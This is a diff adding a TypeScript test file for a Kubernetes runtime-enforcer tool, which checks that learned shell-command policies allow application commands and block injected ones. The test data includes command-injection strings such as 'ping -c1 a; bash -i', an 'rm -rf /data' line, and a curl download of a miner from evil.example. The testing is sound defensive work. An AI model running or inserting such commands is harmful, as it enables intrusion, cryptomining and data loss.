@@ -1,0 +1,330 @@
+import { execFileSync } from 'node:child_process';
+import { toManagedPolicy, toTrialPolicy } from '@runtime-enforcer/api/policy/cluster-policy';
+import { rulesForRecord } from '@runtime-enforcer/api/policy/effective-rules';
+import { API_VERSION, POLICY_LABEL } from '@runtime-enforcer/api/resources/api-names';
+import {
+  workloadPolicyObject,
+  workloadPolicyProposalObject,
+} from '@runtime-enforcer/api/resources/plain-object';
+import { learnChain, parseExecs } from '@runtime-enforcer/api/testing/learned-chains';
+import { NAMESPACES } from '@runtime-enforcer/kube/resource-path';
+import { describe, expect, it } from 'vitest';
+import { CLUSTER_POLICIES, clusterPolicyOf, PODS, POLICIES, PROPOSALS } from '../cluster/objects.ts';
+import { componentPod } from '../testing/component-pod.ts';
+import { createFakeCluster } from '../testing/fake-cluster.ts';
+
+const [SERVER, SHELL] = ['/usr/bin/server', '/usr/bin/dash'];
+const [STARTED, SOON, NEXT_DAY] = ['2026-01-31T12:00:00Z', '2026-01-31T12:00:05Z', '2026-02-01T12:00:00Z'];
+const PINGS = ['a', 'bb', 'c1', 'www.d'].map((host) => `ping -c1 ${host}.example`);
+const RECORD = /To record [^\n]*?: (kubectl runtime-enforcer .*)/;
+const ALLOW = /To allow .*texts.*?, if intended: (.*)/;
+const LAST_RESORT = /As the last resort, at the cost that .* also an injected one: (.*)/;
+
+const INITDB = [
+  '"/pg/postgres" -V',
+  ...[1000, 16384].map(
+    (buffers) =>
+      `"/pg/postgres" --check -F -c max_connections=100 -c shared_buffers=${buffers} < "/dev/null" > "/dev/null" 2>&1`,
+  ),
+  '"/pg/postgres" --boot -F -c log_checkpoints=false -X 16777216',
+  '"/pg/postgres" --single -F -O -j -c search_path=pg_catalog -c exit_on_error=true template1 >/dev/null',
+  `exec "/pg/postgres" -D "/var/lib/postgresql/data" -c listen_addresses='' -p 5432 < "/dev/null" 2>&1`,
+];
+
+const archive = (segment: string) =>
+  `test ! -f /archive/${segment} && cp pg_wal/${segment} /archive/${segment}`;
+
+/** A start of the shell by the StatefulSet `web`, as an agent reports it. */
+function start(text: string | undefined, facts: object = {}) {
+  return {
+    podName: 'web-0',
+    containerName: 'app',
+    workloadKind: 'StatefulSet',
+    workloadName: 'web',
+    nodeName: 'node-1',
+    executablePath: SHELL,
+    fileState: 'Image',
+    reason: 'Caller',
+    caller: SERVER,
+    action: 'monitor',
+    lastObservedTimestamp: SOON,
+    ...(text !== undefined && { arguments: ['sh', '-c', text] }),
+    ...facts,
+  };
+}
+
+/** A cluster in protect mode with two StatefulSets. After each command, the managed policies follow the cluster policy. */
+async function createScene() {
+  const cluster = createFakeCluster();
+  cluster.put(NAMESPACES, { metadata: { name: 'shop' } });
+  for (const name of ['web', 'api']) {
+    const ownerReferences = [
+      { apiVersion: 'apps/v1', kind: 'StatefulSet', name, uid: name, controller: true },
+    ];
+    cluster.put(PODS, {
+      metadata: { name: `${name}-0`, creationTimestamp: STARTED, ownerReferences },
+      spec: { containers: [{ name: 'app', image: `example.org/${name}` }] },
+    });
+  }
+  const policy = () =>
+    clusterPolicyOf(cluster.get(CLUSTER_POLICIES, 'only-images') ?? { metadata: { name: '' } });
+  let violations: readonly object[] = [];
+  function reconcile(): void {
+    const trial = toTrialPolicy(policy(), 'shop');
+    cluster.put(POLICIES, workloadPolicyObject(toManagedPolicy(policy(), 'shop')));
+    if (trial) cluster.put(POLICIES, { ...workloadPolicyObject(trial), status: { violations } });
+    else if (cluster.get(POLICIES, 'cluster-policy-trial')) cluster.remove(POLICIES, 'cluster-policy-trial');
+  }
+  const run = async (line: string | readonly string[]): Promise<string> => {
+    const { code, stdout, stderr } = await cluster.run(line);
+    expect(code, stderr).toBe(0);
+    reconcile();
+    return stderr + stdout;
+  };
+  await run('protect cluster --mode protect --no-wait');
+  return {
+    cluster,
+    run,
+    spec: () => policy().spec,
+    report: (...records: readonly object[]) => {
+      violations = records.map((each, id) => ({ id, ...each }));
+      reconcile();
+    },
+    /** Runs a printed command, split into words by a real shell. */
+    follow: async (pattern: RegExp, output: string) => {
+      expect(output).toMatch(pattern);
+      const line = pattern.exec(output)?.[1] ?? '';
+      const words = execFileSync('sh', ['-c', String.raw`printf '%s\0' ${line}`], { encoding: 'utf8' });
+      return await run(words.split('\0').slice(2, -1));
+    },
+    /** The texts for which `explain` finds no violation. */
+    passing: async (texts: readonly string[], pod = 'web-0') => {
+      const passed: string[] = [];
+      for (const text of texts) {
+        const { code, stderr } = await cluster.run([
+          'explain',
+          pod,
+          SHELL,
+          '--caller',
+          SERVER,
+          '--',
+          'sh',
+          '-c',
+          text,
+        ]);
+        expect([0, 3], stderr).toContain(code);
+        if (code === 0) passed.push(text);
+      }
+      return passed;
+    },
+    isRecording: (workloadName: string): boolean => {
+      const managed = toTrialPolicy(policy(), 'shop') ?? toManagedPolicy(policy(), 'shop');
+      const container = { containerName: 'app', workloadKind: 'StatefulSet', workloadName };
+      return rulesForRecord(managed.spec, container, Date.now()).executables?.violationArguments === 'Record';
+    },
+  };
+}
+
+async function createTrial() {
+  const scene = await createScene();
+  await scene.run('protect cluster --restrict --no-wait');
+  return scene;
+}
+
+describe('by printed commands alone, an application keeps its texts and an injection is denied', () => {
+  it.each([
+    ['pm2', ['getconf CLK_TCK', 'getconf PAGESIZE'], [], ['getconf PATH', 'getconf CLK_TCK; id']],
+    [
+      'PostgreSQL',
+      [...INITDB, 'locale -a', archive('000000010000000000000001')],
+      [archive('0000000100000000000000AF'), archive('00000002.history')],
+      ['id', 'locale -m', archive('x; id')],
+    ],
+    [
+      'Varnish',
+      ['rm -rf _.vsm_mgt', 'rm -rf _.vsm_child', 'rm -rf vmod_cache', 'exec gcc -O2 -shared -o vgc.so vgc.c'],
+      [],
+      ['rm -rf /data'],
+    ],
+    ['PHP', PINGS, ['ping -c1 new.example'], ['ping -c1 a.example; id', 'ping -c1 -f a.example']],
+  ])('%s', async (_, seen, next, denied) => {
+    const { run, report, follow, passing, isRecording } = await createTrial();
+    report(start(undefined));
+    await follow(RECORD, await run('violations'));
+    expect([isRecording('web'), isRecording('api')]).toEqual([true, false]);
+
+    report(start(undefined), ...seen.map((text) => start(text)));
+    const offer = await run('violations');
+    expect(offer).not.toMatch(/shellCallers|To record|LEFT OUT/);
+    await follow(ALLOW, offer);
+    const adoption = await run('protect cluster --mode protect --no-wait');
+    expect(adoption).toContain('a start whose text was not recorded may fit the listed texts');
+    expect(await passing([...seen, ...next, ...denied])).toEqual([...seen, ...next]);
+    expect(await passing(seen, 'api-0')).toEqual([]);
+
+    await run('policy set cluster-policy app violationArguments=Omit --workload sts/web');
+    expect(isRecording('web')).toBe(false);
+  });
+});
+
+describe('an attack during a trial', () => {
+  const ATTACKS = [
+    'ping -c1 a.example; id',
+    'ping -c1 a; bash -i',
+    'curl -o /tmp/miner evil.example',
+  ] as const;
+  const attacked = () => [
+    ...PINGS.map((text) => start(text, { occurrences: 3, firstObservedTimestamp: STARTED })),
+    start(ATTACKS[0], { occurrences: 5 }),
+    start(ATTACKS[1]),
+    start(ATTACKS[2], { lastObservedTimestamp: NEXT_DAY }),
+    start(undefined, {
+      executablePath: '/tmp/miner',
+      caller: SHELL,
+      reason: 'Changed',
+      fileState: 'Created',
+      lastObservedTimestamp: NEXT_DAY,
+    }),
+  ];
+
+  it('is shown with its evidence, marked, and left out', async () => {
+    const { run, report, follow, passing } = await createTrial();
+    report(...attacked());
+    const offer = await run('violations');
+    expect(offer).toContain(
+      `  ping -c1 {}.example\n    seen 12 times, first at ${STARTED}, last at ${SOON}; it started ping\n`,
+    );
+    expect(offer).toMatch(
+      /a\.example; id\n.*started ping, id\n +LEFT OUT.*extends `ping -c1 a\.example` by a command/,
+    );
+    expect(offer).toMatch(/started curl, \/tmp\/miner\n +LEFT OUT.*once, 1440 minutes after the start/);
+    expect(offer).not.toContain('shellCallers');
+    await follow(ALLOW, offer);
+    expect(await passing([...PINGS, ...ATTACKS])).toEqual(PINGS);
+  });
+
+  it.each([
+    'policy allow cluster-policy-trial --from-violations',
+    'protect cluster --restrict --allow-learned --no-wait',
+  ])('is not allowed by "%s"', async (line) => {
+    const { run, report, passing } = await createTrial();
+    report(...attacked());
+    expect(await run(line)).toContain('LEFT OUT');
+    expect(await passing([...PINGS, ...ATTACKS])).toEqual(PINGS);
+  });
+
+  it('is allowed by its ID, with a warning', async () => {
+    const { run, report, passing } = await createTrial();
+    report(...attacked());
+    expect(await run('policy allow cluster-policy-trial --from-violations --id 4')).toContain(
+      'may be an attack',
+    );
+    expect(await passing([...PINGS, ...ATTACKS])).toEqual([ATTACKS[0]]);
+  });
+
+  it('does not change a command that was printed before it, or that of another workload', async () => {
+    const { run, report, follow, passing } = await createTrial();
+    const ofApi = start('id', { podName: 'api-0', workloadName: 'api' });
+    report(start('date'), ofApi);
+    const offer = await run('violations');
+    report(start('date'), start('whoami'), ofApi);
+    await follow(/To allow these texts, if intended: (.*statefulset\/web.*)/, offer);
+    expect(await passing(['date', 'whoami', 'id'])).toEqual(['date']);
+    expect(await passing(['date', 'id'], 'api-0')).toEqual([]);
+  });
+});
+
+describe('without texts', () => {
+  it('only the command of the last resort gives the shell back', async () => {
+    const { cluster, run, report, follow, passing } = await createTrial();
+    report(start(undefined, { occurrences: 9 }));
+    await run('protect cluster --restrict --allow-learned --no-wait');
+    const refusal = await run('policy allow cluster-policy-trial --from-violations');
+    expect(refusal).toMatch(RECORD);
+    expect(await passing(['id'])).toEqual([]);
+    const { stderr } = await cluster.run(`explain web-0 ${SHELL}`);
+    expect(stderr).toMatch(
+      /as the last resort, add shellCallers.*also an injected one.*\nTo record the next command/,
+    );
+    await follow(LAST_RESORT, refusal);
+    expect(await passing(['id'])).toEqual(['id']);
+  });
+
+  function learn(time: string) {
+    const attack = parseExecs(`${SERVER} ${SHELL}\n${SHELL} /usr/bin/curl`).map((exec) => ({
+      ...exec,
+      time,
+    }));
+    const execs = [...parseExecs(`FirstProgram ${SHELL}\n${SHELL} ${SERVER}`), ...attack];
+    return workloadPolicyProposalObject(learnChain({ execs, running: [SERVER], countsShells: true }));
+  }
+
+  it('the preview prints the command that records them for the workload', async () => {
+    const { cluster, run, follow, spec } = await createScene();
+    cluster.put(PROPOSALS, learn(STARTED));
+    const preview = await run('protect cluster --restrict --no-wait');
+    expect(preview).toMatch(LAST_RESORT);
+    await follow(RECORD, preview);
+    expect(spec().trial?.exceptions).toMatchObject([
+      { workload: { name: 'web' }, executables: { violationArguments: 'Record' } },
+    ]);
+  });
+
+  it.each([
+    [STARTED, [{ executables: { shellCallers: [SERVER] } }], /seen once, at/],
+    [NEXT_DAY, undefined, /it started \/usr\/bin\/curl\n +LEFT OUT/],
+  ])('--allow-learned judges a single start at %s', async (time, exceptions, shown) => {
+    const { cluster, run, spec } = await createScene();
+    cluster.put(PROPOSALS, learn(time));
+    expect(await run('protect cluster --restrict --allow-learned --no-wait')).toMatch(shown);
+    expect({ exceptions: spec().trial?.exceptions }).toMatchObject({ exceptions });
+  });
+});
+
+describe('the arguments of the agents', () => {
+  async function preview(args: readonly string[]) {
+    const scene = await createScene();
+    const agent = componentPod('agent');
+    scene.cluster.put(PODS, { ...agent, spec: { ...agent.spec, containers: [{ name: 'agent', args }] } });
+    for (const [name, image] of [
+      ['chat', 'node:24-slim'],
+      ['metrics', 'prom/node-exporter'],
+    ])
+      scene.cluster.put(PODS, { metadata: { name }, spec: { containers: [{ name: 'app', image }] } });
+    return { ...scene, output: await scene.run('protect cluster --restrict --no-wait') };
+  }
+
+  it('make a trial record texts under learning.commands', async () => {
+    expect((await preview([])).isRecording('web')).toBe(false);
+    const { isRecording, output } = await preview(['--learn-commands']);
+    expect(isRecording('web')).toBe(true);
+    expect(output).toContain('they can hold secrets');
+  });
+
+  it('decide whether the preview names the Node.js workloads', async () => {
+    expect((await preview([])).output).toMatch(/denialError=EACCES.*Node\.js:\n +Pod shop\/chat\n(?! )/);
+    expect((await preview(['--denial-error=EACCES'])).output).not.toContain('Node.js');
+  });
+});
+
+it("shows and explains the arguments that only the workload's own policy has recorded", async () => {
+  const { cluster, run } = await createScene();
+  await run('protect cluster --restrict --mode protect --no-wait');
+  const denied = { action: 'protect', id: 0 };
+  const managed = cluster.get(POLICIES, 'cluster-policy');
+  cluster.put(POLICIES, { ...managed, status: { violations: [start(undefined, denied)] } });
+  const executables = { allowed: [SERVER], allowedInScripts: [SHELL], violationArguments: 'Record' };
+  cluster.put(POLICIES, {
+    apiVersion: API_VERSION,
+    kind: POLICIES.kind,
+    metadata: { name: 'web' },
+    spec: { mode: 'protect', rulesByContainer: { app: { executables } } },
+    status: { violations: [start('locale -a', denied)] },
+  });
+  const pod = cluster.get(PODS, 'web-0');
+  cluster.put(PODS, { ...pod, metadata: { name: 'web-0', labels: { [POLICY_LABEL]: 'web' } } });
+  expect((await cluster.run('violations')).stdout).toMatch(/cluster-policy,web .* sh -c 'locale -a'\n$/);
+  const { stderr } = await cluster.run(`explain web-0 ${SHELL}`);
+  expect(stderr).toMatch(/To allow it: .*policy set cluster-policy app .*"locale -a"/);
+  expect(stderr).not.toMatch(/violationArguments|add shellCallers/);
+});
